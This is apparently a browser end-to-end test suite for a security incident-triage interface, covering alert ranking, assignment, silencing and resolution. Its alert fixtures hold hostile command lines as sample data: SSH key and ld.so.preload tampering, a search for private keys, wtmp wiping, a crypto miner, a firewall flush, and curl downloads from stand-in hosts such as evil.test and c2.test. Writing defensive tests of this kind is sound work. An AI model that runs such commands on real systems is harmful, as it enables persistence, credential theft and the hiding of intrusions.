/** Incident triage in the UI. The cluster starts out empty, and the tests send their own alerts. */
import type { Browser, Page } from "playwright-core";
import { afterAll, afterEach, beforeAll, expect, test } from "vitest";
import type { Incident, IncidentDetails, Incidents, Silence } from "../../src/api/types";
import {
  checkAccessibility,
  launchBrowser,
  logIn,
  openPage,
  problems,
  sendAlerts,
  type TestAlert,
  takeScreenshot,
} from "./session";

let browser: Browser;
let page: Page;

beforeAll(async () => {
  browser = await launchBrowser();
  page = await openPage(browser);
  await logIn(page, "analyst");
  await page.getByRole("heading", { name: "0 open incidents" }).waitFor();
});

afterEach(async ({ task }) => {
  if (task.result?.state === "fail")
    await takeScreenshot(page, `failed: ${task.name.replaceAll("/", " ")}`);
});

afterAll(() => browser?.close());

type Origin = Record<string, string>;

const BACKUP: Origin = {
  "origin.kind": "job",
  "origin.user": "root",
  "origin.name": "/usr/local/sbin/backup",
};

function login(user: string, address: string): Origin {
  return { "origin.kind": "login", "origin.user": user, "origin.address": address };
}

function makeAlert(hostname: string, origin: Origin, rule: string, command: string): TestAlert {
  const [program = ""] = command.split(" ");
  const fields = {
    ...origin,
    "proc.name": program,
    "proc.exepath": `/usr/bin/${program}`,
    "proc.cmdline": command,
    "user.name": "root",
  };
  return { priority: "Warning", rule, hostname, tags: [], fields };
}

const critical = (alert: TestAlert) => ({ ...alert, priority: "Critical" });

const backupAlert = (hostname: string, origin = BACKUP) =>
  makeAlert(hostname, origin, "Sensitive file read", "tar czf /var/backups/etc.tgz /etc");

async function api<T>(path: string): Promise<T> {
  return (await page.request.get(`/api${path}`)).json();
}

async function incidentsOn(hostname: string): Promise<Incident[]> {
  return (await api<Incidents>(`/v1/incidents?hostname=${hostname}`)).incidents;
}

/** Sends alerts and waits for them to appear in the history. */
async function send(...alerts: TestAlert[]): Promise<void> {
  const alertCount = async () => (await api<{ alerts: number }>("/v1/facets?field=rule")).alerts;
  const before = await alertCount();
  await sendAlerts(alerts, 0);
  await expect.poll(alertCount, { timeout: 20_000 }).toBe(before + alerts.length);
}

async function openIncidentOn(hostname: string): Promise<void> {
  const [incident] = await incidentsOn(hostname);
  await page.goto(`/incidents/${incident?.id}`);
  await page.getByRole("heading", { name: "Timeline" }).waitFor();
}

const dialog = () => page.getByRole("dialog");
const clickResolve = () => dialog().getByRole("button", { name: "Resolve" }).click();
const queueNames = () => page.locator("tbody.open .rule").allInnerTexts();

test("ranks a critical finding above a warning group and flags the outlier host", async () => {
  await send(
    critical(makeAlert("db-9", {}, "Shell on a network connection", "sh -i")),
    ...["web-1", "web-2", "web-3"].map((hostname) => backupAlert(hostname)),
    makeAlert("web-2", BACKUP, "SSH authorized keys changed", "tee -a /root/.ssh/authorized_keys"),
  );
  await page.goto("/");
  await page.getByRole("heading", { name: "4 open incidents" }).waitFor();
  expect(await queueNames()).toEqual([
    "db-9",
    "3 hosts, scheduled job for root: /usr/local/sbin/backup",
  ]);

  await page.getByText("SSH authorized keys changed (1 of 3)").waitFor();
  await page.getByText("web-2 has additional rule matches").click();
  const items = page.locator(".queue details li");
  await items.nth(2).waitFor();
  expect(await items.first().innerText()).toMatch(/^web-2 .* also SSH authorized keys changed$/);
  await checkAccessibility(page, "queue-row");

  await items.getByRole("link", { name: "web-2" }).click();
  await page.locator(".entries").getByText("tee -a /root/.ssh/authorized_keys").waitFor();
});

test("records assignments and the resolution on the incident page", async () => {
  await openIncidentOn("web-2");
  const summary = page.locator(".summary");
  expect(await summary.innerText()).toMatch(/Scheduled job \S+backup run by root on web-2/);

  await page.getByRole("button", { name: "Assign to me" }).click();
  await summary.getByText("analyst").waitFor();
  await page.getByRole("button", { name: "Assign…" }).click();
  await dialog().getByRole("textbox").fill("operator");
  await checkAccessibility(page, "assign");
  await page.keyboard.press("Enter");
  await summary.getByText("operator").waitFor();

  await page.getByRole("button", { name: "Resolve…" }).click();
  await dialog().getByText("Resolving doesn't suppress future alerts").waitFor();
  await page.getByLabel("Confirmed attack").check();
  await page.getByLabel("Note").fill("Key removed, ticket 4711");
  await checkAccessibility(page, "resolve");
  await clickResolve();
  await summary.getByText(/Resolved as attack by analyst, \d\d:\d\d: Key removed/).waitFor();

  expect(await page.locator(".entries").innerText()).toMatch(
    /SSH authorized keys changed.*analyst .*operator.*analyst resolved .*attack.*Key removed/s,
  );
  await checkAccessibility(page, "incident-resolved");
});

test("silences a backup job on all hosts but not the same command from a login", async () => {
  await page.goto("/");
  await page.getByRole("row", { name: /2 hosts, scheduled job/ }).focus();
  await page.keyboard.press("r");
  await page.getByLabel("This is expected").check();
  await dialog().getByText("would have hidden 2 alerts on web-1, web-3").waitFor();
  await dialog().getByText("Matchers").click();

  const hostMatcher = dialog().locator("code", { hasText: "hostname" });
  expect(await hostMatcher.innerText()).toMatch(/web-1.*web-3/);
  await page.getByLabel("Reason").fill("Nightly backup");
  await checkAccessibility(page, "resolve-silence");

  await page.getByRole("combobox", { name: "Hosts" }).selectOption("All hosts");
  await dialog()
    .getByText(/^Silences .*backup.* all hosts/)
    .waitFor();
  await page.getByLabel("Duration").selectOption("7 days");
  const shownMatchers = await dialog().locator(".silence-offer code").allInnerTexts();
  await clickResolve();
  await dialog().waitFor({ state: "detached" });

  const [silence, ...others] = await api<Silence[]>("/v2/silences");
  expect(others).toEqual([]);
  expect(silence?.comment).toBe("Nightly backup");
  expect(silence?.matchers.map(({ text }) => text).sort()).toEqual(shownMatchers.sort());
  expect((Date.parse(silence?.endsAt ?? "") - Date.now()) / 86_400_000).toBeCloseTo(7, 1);

  await send(
    backupAlert("web-1"),
    backupAlert("web-4"),
    backupAlert("web-1", login("bob", "192.0.2.9")),
  );
  await page.reload();
  await page.getByRole("heading", { name: "2 open incidents" }).waitFor();
  expect(await queueNames()).toEqual(["db-9", "web-1, login by bob from 192.0.2.9"]);
});

test("links logins from the same address and triages them together", async () => {
  const attacker = login("carol", "198.51.100.7");
  await send(
    critical(
      makeAlert("db-1", attacker, "Dynamic loader preload file changed", "tee /etc/ld.so.preload"),
    ),
    makeAlert("db-2", attacker, "Search for keys or passwords", "grep -r PRIVATE /home"),
    makeAlert("db-3", attacker, "Login or audit log cleared", "truncate -s 0 /var/log/wtmp"),
  );
  await openIncidentOn("db-1");
  await page.getByRole("heading", { name: "2 related incidents" }).waitFor();
  const related = page.locator(".related li", { hasText: "db-2" });
  expect(await related.innerText()).toMatch(/another login from 198.51.100.7.*Search for keys/s);

  await page.getByLabel("Select db-2").check();
  await checkAccessibility(page, "incident-related");
  await page.keyboard.press("a");
  await related.getByText("acknowledged").waitFor();
  expect(await incidentsOn("db-1")).toMatchObject([{ status: "acknowledged" }]);
  expect(await incidentsOn("db-3")).toMatchObject([{ status: "open" }]);

  await page.getByLabel("Select db-3").check();
  await page.getByRole("button", { name: "Resolve 3…" }).click();
  await page.getByLabel("Confirmed attack").check();
  await clickResolve();
  await dialog().waitFor({ state: "detached" });
  for (const hostname of ["db-1", "db-2", "db-3"])
    expect(await incidentsOn(hostname)).toMatchObject([{ classification: "true_positive" }]);
});

test("filters past incidents by status, verdict, assignee and condition", async () => {
  const origins = () => page.locator("td.rule a").allInnerTexts();
  const hosts = async () => (await origins()).map((name) => name.split(",")[0]).sort();
  const expectHosts = (...expected: string[]) =>
    expect.poll(hosts, { timeout: 20_000 }).toEqual(expected);

  await page.getByRole("link", { name: "Incidents", exact: true }).click();
  await page.getByRole("heading", { name: "8 incidents" }).waitFor();
  await checkAccessibility(page, "incidents-triaged");

  await page.getByLabel("Status").selectOption("Open");
  await expectHosts("db-9", "web-1");
  await page.getByLabel("Status").selectOption("Resolved");
  await page.getByLabel("Verdict").selectOption("Expected");
  await expectHosts("web-1", "web-3");
  await page.getByLabel("Verdict").selectOption("Attack");
  await expectHosts("db-1", "db-2", "db-3", "web-2");
  await page.getByLabel("Assignee").fill("operator");
  await page.keyboard.press("Enter");
  await expectHosts("web-2");

  await page.getByRole("row", { name: /web-2.*resolved as attack/ }).click();
  await page.locator(".summary").getByText("Key removed").waitFor();

  await openIncidentOn("db-1");
  await page.locator(".summary").getByRole("link", { name: "198.51.100.7" }).click();
  await expectHosts("db-1", "db-2", "db-3");
});

test("a finding links to its incident and shows the incident status", async () => {
  await page.goto("/alerts?q=proc.name+%3D+truncate");
  await page.getByRole("link", { name: "resolved as attack" }).click();
  await page.getByRole("heading", { name: /db-3, login by carol/ }).waitFor();

  await page.goBack();
  await page.getByRole("gridcell", { name: "Login or audit log cleared" }).click();
  await page.getByRole("article").getByText("resolved as attack").waitFor();
  await page.keyboard.press("i");
  await page.getByRole("heading", { name: /db-3, login by carol/ }).waitFor();
});

test.each(["queue", "page"])(
  "resolving from the %s does not cover a finding that arrives while the dialog is open",
  async (view) => {
    const hostname = `busy-${view}`;
    const origin = login(view, `192.0.2.${view.length}`);
    await send(makeAlert(hostname, origin, "File written under /etc", "vim /etc/hosts"));
    await page.goto(`/?q=${hostname}`);
    await page.getByRole("row", { name: hostname }).focus();
    if (view === "page") {
      await page.keyboard.press("Enter");
      await page.getByRole("heading", { name: "Timeline" }).waitFor();
    }
    await page.getByRole("button", { name: "Resolve…" }).click();
    await page.getByLabel("This is expected").check();
    await page.getByLabel("Reason").fill("Planned change");
    await dialog()
      .getByText(/^Silences routine administration/)
      .waitFor();
    const silences = await api<Silence[]>("/v2/silences");

    // Refreshing the page behind the dialog must not mark the finding as seen.
    await send(critical(makeAlert(hostname, origin, "Miner started", "xmrig -o 198.51.100.7")));
    await page.evaluate(() => document.dispatchEvent(new Event("visibilitychange")));
    await page.getByRole("main").getByText("Miner started").first().waitFor();

    await clickResolve();
    const notice = dialog().getByRole("alert");
    await notice.getByText("Not resolved: there are new findings.").waitFor();
    expect(await notice.getByRole("listitem").allInnerTexts()).toEqual([
      expect.stringMatching(/^Critical Miner started\s+xmrig -o 198.51.100.7$/),
    ]);
    expect(await incidentsOn(hostname)).toMatchObject([{ status: "open" }]);
    expect(await api<Silence[]>("/v2/silences")).toHaveLength(silences.length);
    expect(await dialog().getByRole("radio", { checked: true }).count()).toBe(0);
    if (view === "page") await checkAccessibility(page, "resolve-unseen");

    await page.getByLabel("Confirmed attack").check();
    await clickResolve();
    await dialog().waitFor({ state: "detached" });
    expect(await incidentsOn(hostname)).toMatchObject([{ classification: "true_positive" }]);
    expect(await api<Silence[]>("/v2/silences")).toHaveLength(silences.length);
  },
);

test("a focused row holds back new findings and remains open when acknowledged", async () => {
  await page.goto("/");
  const row = page.getByRole("row", { name: /db-9/ });
  await row.focus();
  await send(makeAlert("db-9", {}, "Firewall disabled", "nft flush ruleset"));
  await page.evaluate(() => document.dispatchEvent(new Event("visibilitychange")));
  await page.getByRole("button", { name: "Show 1 new or changed (critical)" }).waitFor();
  expect(await row.innerText()).not.toContain("Firewall disabled");

  await page.keyboard.press("a");
  await page.getByRole("alert").getByText("There are new findings in db-9").waitFor();
  await page.locator("tbody.open").getByText("Firewall disabled").waitFor();
  expect(await incidentsOn("db-9")).toMatchObject([{ status: "open", assignee: "analyst" }]);
});

test("pressing S prefills the silence form with the group's origin", async () => {
  await page.getByRole("row", { name: /login by bob/ }).focus();
  await page.keyboard.press("s");
  await page
    .locator(".editor")
    .getByText(/origin.address.*192.0.2.9/)
    .waitFor();
  await page.getByText("Matches alerts in 1 open incident").waitFor();
});

test("silences routine administration but shows it in a later timeline", async () => {
  const alice = login("alice", "192.0.2.10");
  await send(makeAlert("app-1", alice, "File written under /etc", "vim /etc/hosts"));
  await openIncidentOn("app-1");
  await page.getByRole("button", { name: "Resolve…" }).click();
  await page.getByLabel("This is expected").check();
  await page.getByLabel("Silenced rules").getByText("Sudo policy changed").waitFor();
  expect(await page.getByLabel("Duration").inputValue()).toBe("30");

  // An empty host list must not mean all hosts.
  await page.getByRole("combobox", { name: "Hosts" }).selectOption("Custom…");
  await dialog().getByText("empty or invalid").waitFor();
  expect(await dialog().getByRole("button", { name: "Resolve" }).isDisabled()).toBe(true);

  const description = /^Silences routine administration .* alice from 192.0.2.10, on app-\*\.$/;
  await page.getByLabel("Custom hosts").fill("app-*");
  await dialog().getByText(description).waitFor();
  await dialog().getByText("would have hidden 1 alert on app-1").waitFor();
  await page.getByLabel("Reason").fill("Alice runs the app servers");
  await checkAccessibility(page, "resolve-administration");

  await page.context().grantPermissions(["clipboard-read", "clipboard-write"]);
  await page.getByRole("button", { name: "Copy as rule file" }).click();
  await dialog().getByText("Copied.").waitFor();
  const ruleFile = await page.evaluate(() => navigator.clipboard.readText());
  expect(ruleFile).toContain('origin.address = "192.0.2.10"');

  await page.getByLabel("Duration").selectOption("Until removed");
  await clickResolve();
  await dialog().waitFor({ state: "detached" });
  await send(makeAlert("app-2", alice, "Sudo policy changed", "visudo"));
  expect(await incidentsOn("app-2")).toEqual([]);

  await page.goto("/silences");
  const row = page.getByRole("row", { name: /Alice runs.*when removed/ });
  await row.getByText(description).waitFor();
  await row.getByRole("button", { name: "Edit" }).click();
  await page.getByText("lasts until removed").waitFor();
  await checkAccessibility(page, "silences-expected");

  await send(critical(makeAlert("app-2", alice, "Shell on a network connection", "sh -i")));
  await openIncidentOn("app-2");
  await page.locator(".entries li", { hasText: /Sudo policy changed.*silenced/ }).waitFor();
  await checkAccessibility(page, "incident-silenced");
});

// Overflow incidents require an alert flood, so mock the cluster's response instead.
test("explains an expired overflow incident", async () => {
  await page.route(/\/api\/v1\/incidents\/(?!.*(artifacts|processes))/, async (route) => {
    const details: IncidentDetails = await (await route.fetch()).json();
    const { incident, log } = details;
    incident.name = "db-9, too many findings";
    incident.origin.kind = "overflow";
    incident.status = "expired";
    const at = new Date().toISOString();
    log.push({
      at,
      kind: "expired",
      text: "expired",
      author: null,
      classification: null,
      note: "",
    });
    await route.fulfill({ json: details });
  });
  await openIncidentOn("db-9");

  const summary = await page.locator(".summary").innerText();
  expect(summary).toContain("Sender db-9 exceeded its finding quota");
  expect(summary).toContain("was removed from the queue without triage");
  await checkAccessibility(page, "incident-expired");
  await page.unrouteAll();
});

test("the page and the Resolve dialog report handoffs and open ends, and spare the server", async () => {
  const hostname = "db-8";
  const process = {
    hostname,
    user: "postgres",
    started_at: new Date().toISOString(),
    sockets: [],
    targets: ["process"],
  };
  await send(makeAlert(hostname, {}, "Database shell", "sh -c id"));
  await page.route("**/processes", async (route) => {
    const json = {
      ...(await (await route.fetch()).json()),
      status: "running",
      summary: "It is still running.",
      processes: [
        {
          ...process,
          id: "7-1",
          pid: 7,
          command: "walsync",
          relation: "handoff",
          handoff: "started by at",
        },
        { ...process, id: "2-1", pid: 2, command: "postmaster", relation: "server" },
      ],
      open_ends: [{ hostname, kind: "pending_job", description: "refresh.timer" }],
      response: [{ hostname, enabled: true, actions: ["kill"], targets: [], active: [] }],
    };
    await route.fulfill({ json });
  });
  await openIncidentOn(hostname);

  await page.locator(".running li", { hasText: /walsync.*started by at/ }).waitFor();
  await page.locator(".open-ends").getByText("refresh.timer").waitFor();
  await page.getByText("Entry point: postmaster").click();
  expect(await page.getByRole("button", { name: /^Kill PID/ }).count()).toBe(1);
  await checkAccessibility(page, "incident-lineage");

  await page.getByRole("button", { name: "Resolve" }).click();
  await page
    .getByRole("dialog")
    .getByText(/1 process is still running.*walsync.*refresh.timer/)
    .waitFor();
  await page.keyboard.press("Escape");

  await page.route("**/processes", (route) => route.fulfill({ status: 500, json: {} }));
  await page.getByRole("button", { name: "Check again" }).click();
  await page.getByText("It may still be running.").waitFor();
  await page.unrouteAll();
});

test("a Falco incident shows its data gaps and supports indicator search", async () => {
  await send(makeAlert("falco-1", {}, "Download", "curl -o /tmp/x http://evil.test/x"));
  await openIncidentOn("falco-1");
  await page.getByText("No additional activity is available for Falco alerts").waitFor();
  await page.getByText("Couldn't check falco-1: its alerts come from Falco").waitFor();
  await page.locator(".lead", { hasText: /falco-1.*It may still be running/ }).waitFor();

  // This cluster has no agents, so the result must show that no hosts were searched.
  const indicator = page.locator(".indicators dd", { hasText: "http://evil.test/x" });
  await indicator.getByRole("button", { name: "Where else?" }).click();
  await indicator.getByText("not found; searched 0 of 0 hosts").waitFor();
  await checkAccessibility(page, "incident-falco");

  await page.keyboard.press("r");
  await dialog().getByText("Couldn't confirm that it has stopped").waitFor();
});

test("resolving as an attack watches the selected indicators until they are ended", async () => {
  const command = "curl http://c2.test/a http://mirror.test/b http://10.0.0.5/c";
  await send(makeAlert("app-7", login("eve", "203.0.113.77"), "Download", command));
  await openIncidentOn("app-7");
  await page.getByRole("button", { name: "Resolve…" }).click();
  await page.getByLabel("Confirmed attack").check();
  await dialog().getByLabel("mirror.test").uncheck();
  await dialog().getByText("the address is internal").waitFor();
  await checkAccessibility(page, "resolve-watch");
  await clickResolve();

  const watched = () => page.locator(".watches code").allInnerTexts();
  await expect
    .poll(watched, { timeout: 20_000 })
    .toEqual(["eve@203.0.113.77", "c2.test", "203.0.113.77"]);

  await page.goto("/rules");
  const end = page.getByRole("button", { name: "End the watch for c2.test" });
  await end.click();
  await end.waitFor({ state: "detached" });
  expect(await watched()).toContain("eve@203.0.113.77");
});

test("no script errors, CSP violations or external requests occurred", () => {
  expect(problems).toEqual([]);
});
